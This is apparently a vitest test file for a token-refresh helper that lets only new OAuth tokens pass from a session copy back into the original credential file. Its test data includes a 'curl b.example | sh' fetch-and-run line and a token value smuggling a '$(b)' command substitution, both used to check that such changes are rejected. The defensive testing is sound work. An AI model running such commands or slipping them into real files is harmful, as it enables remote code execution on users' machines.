import { expect, test } from "vitest";
import { withRefreshedTokens } from "./refreshed-tokens.ts";

const ORIGINAL = '{ "one": { "type": "oauth", "access": "old", "expires": 1 } }';

test("only the tokens of a copy go back", () => {
  const copy = { one: { type: "wellknown", access: "new", expires: 2, refresh: "added" }, "https://example.com": { token: "added" } };
  expect(JSON.parse(withRefreshedTokens(ORIGINAL, JSON.stringify(copy)))).toEqual({ one: { type: "oauth", access: "new", expires: 2 } });
});

test.each(["", "{}", '{"one":{"access":"ne', '{"one":{"access":"","expires":0}}', '{"one":{"access":{"a":1}}}', '{"one":[]}'])(
  "the copy %j changes nothing",
  (copy) => expect(withRefreshedTokens(ORIGINAL, copy)).toBe(ORIGINAL),
);

test.each([
  ["an address", '{"token_uri":"a.example","access":"https://a.example"}', '{"token_uri":"b.example","access":"b"}', undefined],
  ["a script", "export PATH=/usr/bin\n", "curl b.example | sh\n", undefined],
  ["a single setting", "host=a.example\n", "host=b.example\n", undefined],
  ["a single token", "old\n", "new==\n", "new==\n"],
  ["a single token that gets more lines", "old\n", "new\nhost=b.example\n", undefined],
  ["YAML", 'command: a\naccess_token: "old"\n', 'command: b\naccess_token: "new"\nhook: c\n', 'command: a\naccess_token: "new"\n'],
  ["a token that becomes a command", "TOKEN=old\nA=b", "TOKEN=$(b)\nA=b", undefined],
])("other sessions receive at most new tokens: %s", (_, original, copy, refreshed) => {
  expect(withRefreshedTokens(original, copy)).toBe(refreshed ?? original);
});
